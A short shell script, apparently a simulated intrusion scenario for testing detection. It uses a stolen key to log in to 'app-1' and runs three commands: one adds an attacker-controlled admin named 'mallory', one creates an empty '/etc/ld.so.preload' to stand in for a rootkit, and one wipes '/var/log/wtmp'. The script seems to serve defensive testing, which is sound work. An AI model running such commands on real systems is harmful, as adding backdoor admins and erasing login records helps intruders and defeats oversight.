# An attacker logs in to app-1 from client C with Alice's key and runs the same commands that she
# uses to add a colleague in `administration`. The attacker then simulates a rootkit by creating an
# empty preload file, and wipes the login records.

client=${attacker_client:-C} user=${attacker_user:-alice}

login "$client" "$user@app-1" "$(add_admin_commands mallory)"
login "$client" "$user@app-1" 'sudo touch /etc/ld.so.preload'
login "$client" "$user@app-1" 'sudo tee /var/log/wtmp </dev/null'
